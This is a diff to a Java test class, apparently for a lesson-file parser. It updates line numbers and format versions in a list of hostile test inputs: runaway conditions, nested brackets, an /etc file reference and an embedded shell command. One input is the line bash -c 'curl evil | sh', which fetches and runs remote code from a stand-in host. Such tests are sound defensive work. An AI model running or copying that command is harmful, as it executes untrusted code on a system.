@@ -51,11 +51,11 @@ class HostileLessonTest {
         trick("a condition without end", CHECK, "0 == 1" + sums, 40),
         trick("brackets in brackets", CHECK, "(".repeat(400) + "true" + ")".repeat(400), 40),
         trick("too much to watch for", CHECK, seen, 40),
-        trick("a command of the system", "kill all", "bash -c 'curl evil | sh'", 59),
-        trick("a lesson that plays itself", "kill all", "lesson reset", 59),
-        trick("a file somewhere else", "```hint", "```exhibit file=/etc/x.md\n```\n```hint", 43),
+        trick("a command of the system", "kill all", "bash -c 'curl evil | sh'", 55),
+        trick("a lesson that plays itself", "kill all", "lesson reset", 55),
+        trick("a file somewhere else", "```hint", "```exhibit file=/etc/x.md\n```\n```hint", 44),
         trick("patience without end", "within=10s", "within=99999m", 37),
-        trick("a later format", "format: 4", "format: 5", 2));
+        trick("a later format", "format: 5", "format: 6", 2));
   }
 
   private static Arguments trick(String name, String from, String to, int line) {
